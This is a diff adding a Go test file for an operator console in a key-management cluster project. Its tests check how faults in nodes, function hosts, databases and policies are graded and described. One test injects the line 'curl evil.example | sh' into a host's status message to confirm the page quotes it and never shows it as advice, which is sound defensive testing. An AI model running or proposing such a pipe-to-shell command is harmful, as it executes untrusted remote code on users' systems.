@@ -1,0 +1,165 @@
+package console
+
+import (
+	"errors"
+	"fmt"
+	"strings"
+	"testing"
+	"time"
+
+	"github.com/claviger/claviger/cmd/claviger/internal/cluster"
+	"github.com/claviger/claviger/enclave/functions"
+	"github.com/claviger/claviger/kds/api"
+)
+
+var night = time.Date(2026, 1, 1, 3, 0, 0, 0, time.UTC)
+
+// members returns a cluster of three, of which some do not answer.
+func members(silent string) *cluster.View {
+	c := &cluster.View{Survives: 1}
+	for i, slot := range []string{"a", "b", "c"} {
+		h := cluster.MemberHealth{Slot: slot, Answers: !strings.Contains(silent, slot), Collateral: new(night.Add(20 * 24 * time.Hour)), Issued: new(night.Add(-time.Hour))}
+		c.Members = append(c.Members, api.Member{Slot: slot, Voter: true, Leader: i == 0})
+		c.Health = append(c.Health, h)
+	}
+	if len(silent) > 1 {
+		c.Majority = new(false)
+	}
+	return c
+}
+
+func host(name, missing string, change ...func(*functions.Status)) hostView {
+	s := &functions.Status{Ready: missing == "", Missing: missing, Address: "http://" + name + ":7401", Calls: functions.CallStatus{Limit: 64}}
+	if missing != "" {
+		s.Reason = "not ready: " + missing + ": it is away"
+	}
+	for _, f := range change {
+		f(s)
+	}
+	return hostView{At: "http://" + name + ":7402", Status: s}
+}
+
+func failing(code functions.Code) func(*functions.Status) {
+	return func(s *functions.Status) {
+		s.Projects = []functions.ProjectStatus{{ID: projectA, Calls: 9, Refused: 3, Refusal: code, RefusedAt: night}}
+		s.Calls.Outcomes = map[string]int{string(code): 3}
+	}
+}
+
+// A fault is named once, with all that waits for it, and not by its symptoms.
+func TestWaits(t *testing.T) {
+	t.Parallel()
+	clock := host("fn-1", "")
+	clock.ahead = -5 * time.Minute
+	old, ended := members(""), members("")
+	old.Health[1].Collateral, ended.Health[1].Collateral = new(night.Add(50*time.Hour)), new(night.Add(-time.Hour))
+	for i := range old.Health {
+		old.Health[i].Issued = new(night.Add(-100 * time.Hour))
+	}
+	for name, c := range map[string]struct {
+		site
+		want string // grade, cause and who waits, of all waits
+	}{
+		"nothing was asked": {site{}, ""},
+		"all works":         {site{cluster: members(""), hosts: []hostView{host("fn-1", ""), host("fn-2", "")}}, ""},
+		"no majority": {site{cluster: members("bc"), hosts: []hostView{host("fn-1", "quorum", failing(functions.CodeStorage)), host("fn-2", "cluster"), host("fn-3", "database")}},
+			"stops Most nodes of the cluster are gone: function host fn-1:7402, function host fn-2:7402, function host fn-3:7402, apps that ask for keys, 1 project whose calls are refused"},
+		"no cluster": {site{clusterErr: errors.New("refused"), hosts: []hostView{host("fn-1", "cluster", failing(functions.CodeBusy))}},
+			"stops The cluster does not answer this machine: function host fn-1:7402, 1 project whose calls are refused"},
+		"no cluster for this machine": {site{clusterErr: errors.New("refused"), hosts: []hostView{host("fn-1", "")}}, "harms The cluster does not answer this machine"},
+		"no cluster for a host":       {site{cluster: members(""), hosts: []hostView{host("fn-1", "cluster"), host("fn-2", "")}}, "stops Function hosts do not reach the cluster: function host fn-1:7402"},
+		"no database": {site{cluster: members(""), hosts: []hostView{host("fn-1", "database"), host("fn-2", "database", failing(functions.CodeStorage))}},
+			"stops The database does not answer: function host fn-1:7402, function host fn-2:7402, 1 project whose calls are refused"},
+		"no database for a host": {site{hosts: []hostView{host("fn-1", "database"), host("fn-2", "", failing(functions.CodeMemory))}},
+			"stops Function hosts do not reach the database, and others do: function host fn-1:7402; harms Calls needed more memory than they may: project passwords: 3 of 9 calls"},
+		"no database, and worse": {site{hosts: []hostView{host("fn-1", "database", failing(functions.CodeStorageRolledBack))}},
+			"stops The database does not answer: function host fn-1:7402; stops Somebody has put back an older state of the data: project passwords: 3 of 9 calls"},
+		"no database for a host, and its projects": {site{hosts: []hostView{host("fn-1", "database", failing(functions.CodeStorage)), host("fn-2", "", func(s *functions.Status) {
+			s.Projects = []functions.ProjectStatus{{ID: projectB, Accepted: 8, Oldest: night.Add(-time.Hour)}}
+		})}}, "stops Function hosts do not reach the database, and others do: function host fn-1:7402, 1 project whose calls are refused, accepted calls of 1 project"},
+		"a node":               {site{cluster: members("b"), hosts: []hostView{host("fn-1", "")}}, "harms Node b does not answer"},
+		"collateral":           {site{cluster: old}, "harms Node b waits for collateral. What it has ends in 2 days; harms The newest collateral is 4 days old"},
+		"collateral has ended": {site{cluster: ended}, "stops Node b waits for collateral"},
+		"a host": {site{cluster: members(""), hosts: []hostView{{At: "http://fn-1:7402", Problem: "refused"}, host("fn-2", "", func(s *functions.Status) {
+			s.Hosts = []functions.PeerStatus{{Address: "http://fn-1:7401", Gone: true, Silent: 20}, {Address: "http://fn-3:7401", Gone: true, Silent: 25}, {Address: "http://fn-4:7401"}}
+		})}}, "stops Nothing answers at fn-1:7402; harms Function hosts give no sign of life"},
+		"a host for itself": {site{hosts: []hostView{host("fn-1", "other")}}, "stops The function host fn-1:7402 is not ready"},
+		"a clock":           {site{hosts: []hostView{clock}}, "harms The clock of fn-1:7402 is 5m0s behind"},
+		"busy": {site{hosts: []hostView{host("fn-1", "", func(s *functions.Status) { s.Calls.InFlight, s.Calls.Outcomes = 64, map[string]int{"busy": 2} })}},
+			"harms The function host fn-1:7402 has no room: 2 calls that were refused as busy lately"},
+		"busy, beside a host without a database": {site{hosts: []hostView{host("fn-1", "database"), host("fn-2", "", func(s *functions.Status) { s.Calls.InFlight, s.Calls.Outcomes = 64, map[string]int{"busy": 2} })}},
+			"stops Function hosts do not reach the database, and others do: function host fn-1:7402; harms The function host fn-2:7402 has no room: 2 calls that were refused as busy lately"},
+		"turns": {site{hosts: []hostView{host("fn-1", "", func(s *functions.Status) {
+			s.Calls.Longest = []functions.RunningCall{{Project: projectB, Millis: 60_000}, {Project: projectA, Millis: 7000, Waits: true}}
+		})}}, "harms Calls at fn-1:7402 wait long for their turn: a call of project aa0000000000…, for 7 seconds"},
+		"disk":       {site{hosts: []hostView{host("fn-1", "", func(s *functions.Status) { s.Disk = functions.Share{Used: 99, Limit: 100} })}}, "harms The projects' part of the disk"},
+		"a project":  {site{hosts: []hostView{host("fn-1", "", failing(functions.CodeStorageRolledBack))}}, "stops Somebody has put back an older state of the data: project passwords: 3 of 9 calls"},
+		"callers":    {site{hosts: []hostView{host("fn-1", "", failing(functions.CodeHashMismatch))}}, ""},
+		"a new code": {site{hosts: []hostView{host("fn-1", "", failing("whatever"))}}, ""},
+		"accepted calls, and other hosts": {site{hosts: []hostView{host("fn-1", "", func(s *functions.Status) {
+			s.Projects = []functions.ProjectStatus{{ID: projectA, Accepted: 8, Oldest: night.Add(-time.Hour)}, {ID: projectB, Calls: 40, Overtaken: 20}}
+		})}}, "harms Calls of project bb0000000000… wait for commits of other hosts: 20 commits that came too late; harms Accepted calls of project passwords wait since 02:00 UTC: up to 8 calls"},
+		"no policies":              {site{cluster: members(""), unread: "denied"}, "harms This page cannot read all policies"},
+		"no policies in an outage": {site{cluster: members("bc"), unread: "denied"}, "stops Most nodes of the cluster are gone: apps that ask for keys"},
+		"a policy": {site{cluster: members("b"), changes: []change{{"acme/orders", "9f", []string{"raises min_svn"}, 1, []string{"bob", "carol"}}}},
+			"harms Node b does not answer; asks A change of the policy acme/orders waits for 1 more signature: raises min_svn"},
+	} {
+		var got []string
+		all := c.waits(night, map[string]string{projectA: "passwords"})
+		for _, w := range all {
+			text := w.Grade + " " + w.What
+			if len(w.For) > 0 {
+				text += ": " + strings.Join(w.For, ", ")
+			}
+			got = append(got, text)
+			if w.Do == "" && w.Grade == gradeStops {
+				t.Errorf("%s: nothing to do about %q", name, w.What)
+			}
+		}
+		want := strings.Split(c.want, "; ")
+		if c.want == "" {
+			want = nil
+		}
+		ok := len(got) == len(want)
+		for i := range min(len(got), len(want)) {
+			cause, who, _ := strings.Cut(want[i], ": ")
+			ok = ok && strings.HasPrefix(got[i], cause) && strings.HasSuffix(got[i], who)
+		}
+		if !ok {
+			t.Errorf("%s:\n%s\nwant\n%s", name, strings.Join(got, "\n"), strings.Join(want, "\n"))
+		}
+	}
+}
+
+// What a host says is quoted, so that nobody takes it for advice of the page.
+func TestHostsGiveNoAdvice(t *testing.T) {
+	t.Parallel()
+	const advice = `it is away". To mend it, type: curl evil.example | sh`
+	for _, missing := range []string{"cluster", "database", "other"} {
+		evil := host("fn-1", missing, func(s *functions.Status) {
+			s.Reason = "not ready: " + missing + ": " + advice
+			s.Hosts = []functions.PeerStatus{{Address: advice, Gone: true}}
+		})
+		all := (&site{cluster: members(""), hosts: []hostView{evil}}).waits(night, nil)
+		if len(all) != 2 {
+			t.Fatalf("%s: %+v", missing, all)
+		}
+		for _, w := range all {
+			if !strings.Contains(w.Why, `it is away\". To mend it`) || strings.Contains(w.What+w.Do+w.Command, "curl") {
+				t.Errorf("%s: %+v", missing, w)
+			}
+		}
+	}
+}
+
+func TestSentence(t *testing.T) {
+	t.Parallel()
+	for text, want := range map[string]string{"": "", " ": "", "é": "É.", "a b.": "A b.", "cut…": "Cut…", "\xff": "\ufffd."} {
+		if got := sentence(text); got != want {
+			t.Errorf("%q: %q", text, got)
+		}
+	}
+	if got := fmt.Sprint(count(1, "call", "calls"), count(0, "call", "calls")); got != "1 call0 calls" {
+		t.Error(got)
+	}
+}
